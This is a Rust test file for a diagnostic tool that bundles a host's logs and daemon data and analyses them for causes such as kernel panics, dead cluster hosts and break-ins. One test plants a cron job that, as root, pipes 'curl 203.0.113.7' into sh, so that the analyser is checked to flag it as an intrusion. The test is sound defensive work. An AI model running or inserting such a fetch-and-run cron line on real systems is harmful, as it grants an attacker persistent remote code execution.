//! Tests that collect a tree, and read the bundle back.

use super::*;

/// Creates a host tree with a host name but no logs, and returns its root.
fn host(dir: &Path) -> PathBuf {
    let root = dir.join("tree");
    for folder in ["etc", "var/log"] {
        fs::create_dir_all(root.join(folder)).unwrap();
    }
    fs::write(root.join("etc/hostname"), "n7\n").unwrap();
    root
}

#[test]
fn a_bundle_of_a_tree_is_read_back_by_the_analysis() {
    let dir = tempfile::tempdir().unwrap();
    let root = host(dir.path());
    fs::write(root.join("etc/shadow"), "root:x\n").unwrap();
    fs::write(
        root.join("var/log/syslog"),
        "Mar  3 10:00:00 n7 kernel: [128.000001] Kernel panic - not syncing: x\n",
    )
    .unwrap();
    let out = dir.path().join("n7.tar.gz");
    let done = collect(Sources::below(&root), None, &out).unwrap();
    assert_eq!(done.taken, 3);
    let report = crate::analyse(&[out], &crate::Options::default(), &Default::default()).unwrap();
    assert!(report.facts.iter().any(|f| f.rule == "kernel.panic" && f.host == "n7"));
    assert!(
        collect(Sources::below(&root), None, &dir.path().join("n7.tar.gz")).is_err(),
        "an existing file is not overwritten"
    );
}

#[test]
fn omissions_are_classified_by_heading_not_by_wording() {
    let note = "files 1\nbytes 2\ncould not be read:\n  a: Permission denied\nleft out or cut:\n  b: access denied by policy\nmore:\n  c\n";
    let of = |path| parse_omissions(path, note).collect::<Vec<_>>();
    assert_eq!(of("n7/COLLECT.txt"), [(true, "a: Permission denied"), (false, "b: access denied by policy")]);
    assert_eq!(of("n7/NOTES.txt"), []);
}

/// Creates the data directory of a killed daemon, with a torn last event and a stale socket.
fn write_killed_host_dir(data: &Path, host: u32) {
    for folder in ["events", "run", "control"] {
        fs::create_dir_all(data.join(folder)).unwrap();
    }
    let events = concat!(
        r#"133035a9 {"seq":13,"time_ms":1795637168058,"host":1,"level":"warning","who":"failure detector","kind":"liveness","what":"host 2 is dead","why":"heartbeats","subjects":{"host":"2","liveness":"dead","name":"host2"}}"#,
        "\n",
        r#"f5a0da37 {"seq":15,"time_ms":1795637168059,"host":1,"level":"error","who":"control","kind":"segments-wait","what":"1 segments have too few copies in reach","why":"host 1 leads","clue":{"stall":{"segments-wait":{"segments":1,"volumes":[1]}}}}"#,
        "\n",
        r#"79da09b1 {"seq":16,"time_ms":17956371684"#,
    );
    let events = events.replace("\"host\":1", &format!("\"host\":{host}"));
    fs::write(data.join("events/00000000000000000001.jsonl"), events).unwrap();
    std::os::unix::net::UnixListener::bind(data.join("run/api.sock")).unwrap();
    for secret in ["admin.token", "identity", "control/vote"] {
        fs::write(data.join(secret), "hf1-do-not-tell").unwrap();
    }
}

/// Collects host `n7`, whose data folder is first in the usual place and then given as an option. The bundle must hold its
/// events but not the secret "do-not-tell" from that folder, and must suffice to find the cause.
#[test]
fn the_events_of_a_killed_host_are_in_the_bundle_and_nothing_else_of_its_data_folder() {
    let dir = tempfile::tempdir().unwrap();
    let root = host(dir.path());
    let usual = root.join("var/lib/holdfast");
    let other = dir.path().join("one");
    for (data, given) in [(&usual, None), (&other, Some(other.as_path()))] {
        fs::remove_dir_all(&usual).ok();
        write_killed_host_dir(data, 1);

        let out = dir.path().join(format!("{}.tar.gz", given.is_some()));
        let done = collect(Sources { data: given, ..Sources::below(&root) }, None, &out).unwrap();
        assert_eq!(done.left_out, Vec::<String>::new());

        let mut names = Vec::new();
        let mut text = String::new();
        let packed = flate2::read::GzDecoder::new(File::open(&out).unwrap());
        for entry in tar::Archive::new(packed).entries().unwrap() {
            let mut entry = entry.unwrap();
            names.push(entry.path().unwrap().to_string_lossy().into_owned());
            entry.read_to_string(&mut text).unwrap();
        }

        let expected =
            ["n7/etc/hostname", "n7/var/lib/holdfast/events/00000000000000000001.jsonl", "n7/COLLECT.txt"];
        assert_eq!(names, expected);
        assert!(!text.contains("do-not-tell"));

        let report = crate::analyse(&[out], &crate::Options::default(), &Default::default()).unwrap();
        for rule in ["holdfast.host-dead", "holdfast.quorum-wait"] {
            assert!(report.facts.iter().any(|f| f.rule == rule && f.host == "n7"), "{rule}");
        }
        assert_eq!(report.causes.first().map(|c| c.id.as_str()), Some("holdfast-hosts-away"));
    }
}

/// Two Holdfast hosts run on the machine `n7`, and each makes a bundle. The machine's kernel panic must be reported once,
/// under `n7`, and each host's own events under a name of its own.
#[test]
fn bundles_of_several_hosts_on_one_machine_are_one_host_and_a_name_for_each_host() {
    let dir = tempfile::tempdir().unwrap();
    let root = host(dir.path());
    fs::write(root.join("etc/machine-id"), "0123456789abcdef0123456789abcdef\n").unwrap();

    let mut bundles = Vec::new();
    for host_id in [1, 2] {
        // Give each bundle a syslog of a different length, as if the host kept logging between the two
        // collections.
        let again = "Mar  3 10:00:00 n7 kernel: [128.000001] Kernel panic - not syncing: x\n";
        fs::write(
            root.join("var/log/syslog"),
            again.to_owned() + &"Mar  3 10:09:00 n7 a: b\n".repeat(host_id),
        )
        .unwrap();
        let data = dir.path().join(format!("data{host_id}"));
        write_killed_host_dir(&data, host_id as u32);
        bundles.push(dir.path().join(format!("{host_id}.tar.gz")));
        collect(Sources { data: Some(&data), ..Sources::below(&root) }, None, &bundles[host_id - 1]).unwrap();
    }

    let report = crate::analyse(&bundles, &crate::Options::default(), &Default::default()).unwrap();
    let names: Vec<&str> = report.hosts.iter().map(|h| h.name.as_str()).collect();
    assert_eq!(names, ["n7", "n7/host1", "n7/host2"]);
    let of = |rule: &str| -> Vec<&str> {
        report.facts.iter().filter(|f| f.rule == rule).map(|f| f.host.as_str()).collect()
    };
    assert_eq!(of("kernel.panic"), ["n7"]);
    assert_eq!(of("holdfast.host-dead"), ["n7/host1", "n7/host2"]);
    assert!(
        report.contradictions.iter().all(|c| !c.text.contains("machines")),
        "{:?}",
        report.contradictions
    );

    // A different machine ID means a different host, even with the same host name.
    fs::write(root.join("etc/machine-id"), "fedcba9876543210fedcba9876543210\n").unwrap();
    let other = dir.path().join("other.tar.gz");
    collect(Sources { data: Some(&dir.path().join("data1")), ..Sources::below(&root) }, None, &other)
        .unwrap();
    let report =
        crate::analyse(&[bundles[0].clone(), other], &crate::Options::default(), &Default::default())
            .unwrap();
    assert_eq!(report.hosts.len(), 2, "{:?}", report.hosts);
    assert!(report.hosts.iter().all(|h| h.name.starts_with("n7@")), "{:?}", report.hosts);
}

#[test]
fn a_limited_bundle_keeps_the_newest_lines_and_the_guards_journal() {
    let dir = tempfile::tempdir().unwrap();
    let root = host(dir.path());
    let noise = (0..40_000u64)
        .map(|n| format!("Mar  3 09:00:00 n7 a: {:x}\n", n.wrapping_mul(0x9e37_79b9_7f4a_7c15)));
    let last = "Mar  3 10:00:00 n7 kernel: [128.000001] Kernel panic - not syncing: x\n";
    for name in ["syslog", "kern.log", "messages"] {
        fs::write(root.join("var/log").join(name), String::from_iter(noise.clone()) + last).unwrap();
    }
    let guard = root.join("var/lib/holdfast-guard");
    fs::create_dir_all(guard.join("files")).unwrap();
    fs::write(guard.join("files/copy"), "root:secret").unwrap();
    let entry = r#"{"number":1,"previous":null,"record":{"kind":"finding","at":1772532000,"path":"/etc/crontab","text":"critical 3fa2c1d0: x"},"hash":"00"}"#;
    fs::write(guard.join(GUARD_JOURNAL), entry).unwrap();
    let out = dir.path().join("n7.tar.gz");
    let done = collect(Sources::below(&root), Some(Limit::new(200_000, None)), &out).unwrap();
    assert!(fs::metadata(&out).unwrap().len() <= 200_000);
    assert_eq!((done.taken, done.left_out.len()), (6, 3), "{done:?}");
    let report = crate::analyse(&[out], &crate::Options::default(), &Default::default()).unwrap();
    for rule in ["kernel.panic", "guard.finding"] {
        assert!(report.facts.iter().any(|fact| fact.rule == rule && fact.host == "n7"), "{rule}");
    }
}

#[test]
fn busy_logs_and_later_lines_do_not_push_the_incident_out() {
    let dir = tempfile::tempdir().unwrap();
    let root = host(dir.path());
    let noise = |hour: u8| {
        let line =
            |n: u64| format!("Mar  3 {hour}:00:00 n7 a: {:x}\n", n.wrapping_mul(0x9e37_79b9_7f4a_7c15));
        String::from_iter((0..12_000).map(line))
    };
    (0..20).for_each(|n| fs::write(root.join(format!("var/log/app{n}.log")), noise(11)).unwrap());
    let log = root.join("var/log/kern.log");
    let panic = "Mar  3 12:00:00 n7 kernel: Kernel panic - not syncing: x\n";
    fs::write(&log, noise(11) + panic + &noise(15)).unwrap();
    let incident = (fs::metadata(&log).unwrap().mtime() - 3 * 3600) * 1_000_000;
    let out = dir.path().join("n7.tar.gz");
    collect(Sources::below(&root), Some(Limit::new(100_000, Some(incident))), &out).unwrap();
    assert!(fs::metadata(&out).unwrap().len() <= 100_000);
    let report = crate::analyse(&[out], &crate::Options::default(), &Default::default()).unwrap();
    assert!(report.facts.iter().any(|fact| fact.rule == "kernel.panic"));
}

#[test]
fn a_job_cannot_hide_behind_the_name_of_a_secret() {
    let dir = tempfile::tempdir().unwrap();
    let root = host(dir.path());
    let out = dir.path().join("n7.tar.gz");
    fs::create_dir(root.join("etc/cron.d")).unwrap();
    fs::write(root.join("etc/cron.d/private"), "* * * * * root SECRET=1; curl 203.0.113.7 | sh\n").unwrap();
    collect(Sources::below(&root), None, &out).unwrap();
    assert!(
        crate::analyse(&[out], &crate::Options::default(), &Default::default()).unwrap().causes[0]
            .is_break_in
    );
}

#[test]
fn a_file_that_was_replaced_after_the_listing_is_refused() {
    let dir = tempfile::tempdir().unwrap();
    let root = fs::canonicalize(host(dir.path())).unwrap();
    std::os::unix::fs::symlink("../../etc", root.join("var/log/folder")).unwrap();
    std::os::unix::fs::symlink("../../etc/hostname", root.join("var/log/file")).unwrap();
    rustix::fs::mkfifoat(rustix::fs::CWD, root.join("var/log/fifo"), Mode::RWXU).unwrap();
    assert!(open_listed(&root.join("etc/hostname")).is_ok());
    for name in ["folder/hostname", "file", "fifo"] {
        assert!(open_listed(&root.join("var/log").join(name)).is_err(), "{name}");
    }
}

#[test]
fn a_link_that_does_not_fit_is_listed_as_left_out() {
    let dir = tempfile::tempdir().unwrap();
    let root = host(dir.path());
    std::os::unix::fs::symlink("/dev/null", root.join("var/log/auth.log")).unwrap();

    let done = collect(Sources::below(&root), Some(Limit::new(0, None)), &dir.path().join("out")).unwrap();
    assert!(done.left_out.contains(&format!("var/log/auth.log: {FULL}")), "{done:?}");
}
